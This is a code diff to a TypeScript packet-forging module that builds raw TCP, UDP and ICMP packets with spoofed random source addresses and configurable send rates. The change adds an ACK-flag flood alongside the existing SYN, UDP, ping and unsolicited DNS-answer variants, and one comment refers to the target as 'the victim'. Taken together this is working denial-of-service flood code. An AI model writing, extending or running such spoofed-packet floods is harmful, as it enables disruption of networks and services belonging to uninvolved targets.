@@ -6,7 +6,7 @@ import { setTimeout as pause } from 'node:timers/promises';
 import koffi from 'koffi';
 
 export type Forgery = {
-  readonly kind: 'syn' | 'answers' | 'datagrams' | 'pings';
+  readonly kind: 'syn' | 'ack' | 'answers' | 'datagrams' | 'pings';
   readonly port: number;
   readonly perS: number;
 };
@@ -19,6 +19,8 @@ const LASTS_MS_MAX = 10_000;
 const TCP = 6;
 const UDP = 17;
 const ICMP = 1;
+const SYN = 0x02;
+const ACK = 0x10;
 
 const checksum = (...parts: readonly Buffer[]): number => {
   const bytes = Buffer.concat(parts);
@@ -39,12 +41,18 @@ const numbers = (seed: number) => {
   };
 };
 
-const segment = (source: Buffer, target: Buffer, port: number, any: (n: number) => number) => {
+const segment = (
+  source: Buffer,
+  target: Buffer,
+  port: number,
+  flags: number,
+  any: (n: number) => number,
+) => {
   const bytes = Buffer.alloc(20);
   bytes.writeUInt16BE(1024 + any(60_000), 0);
   bytes.writeUInt16BE(port, 2);
   bytes.writeUInt32BE(any(2 ** 24), 4);
-  bytes.writeUInt16BE(0x5002, 12); // five words of header, SYN
+  bytes.writeUInt16BE(0x5000 | flags, 12); // five words of header
   bytes.writeUInt16BE(64_240, 14);
   const pseudo = Buffer.from([0, TCP, 0, bytes.length]);
   bytes.writeUInt16BE(checksum(source, target, pseudo, bytes), 16);
@@ -69,7 +77,8 @@ const echo = (): Buffer => {
 const packetOf = ({ kind, port }: Forgery, target: Buffer, any: (n: number) => number): Buffer => {
   const source = Buffer.from([198, 18 + any(2), any(256), 1 + any(254)]);
   const [protocol, payload] = {
-    syn: () => [TCP, segment(source, target, port, any)] as const,
+    syn: () => [TCP, segment(source, target, port, SYN, any)] as const,
+    ack: () => [TCP, segment(source, target, port, ACK, any)] as const,
     // Answers of name servers that the victim never asked.
     answers: () => [UDP, datagram(53, 1024 + any(60_000), 500)] as const,
     datagrams: () => [UDP, datagram(1024 + any(60_000), port, 100)] as const,
